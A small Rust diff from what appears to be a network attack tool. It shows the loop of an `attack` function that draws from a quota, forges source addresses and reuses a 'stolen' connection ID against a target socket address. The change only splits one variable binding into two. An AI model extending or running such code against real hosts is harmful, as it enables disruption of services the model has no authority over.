@@ -33,7 +33,8 @@ pub struct AttackStats {
 pub fn attack(target: SocketAddr, seed: u64, quota: &AtomicU64, stats: &AttackStats) {
     let mut forge = Forge::new(seed);
     let mut stolen = ConnectionId(forge.rng.random());
-    let (mut batch, mut earlier) = (0u64, HashSet::new());
+    let mut batch = 0u64;
+    let mut earlier = HashSet::new();
     while quota.fetch_update(Relaxed, Relaxed, |left| left.checked_sub(BATCH_SIZE)).is_ok() {
         if batch.is_multiple_of(1000) && target.is_ipv4() {
             stolen = Attacker::new(target, source(target, true, &mut forge), stats).connect(&mut forge);
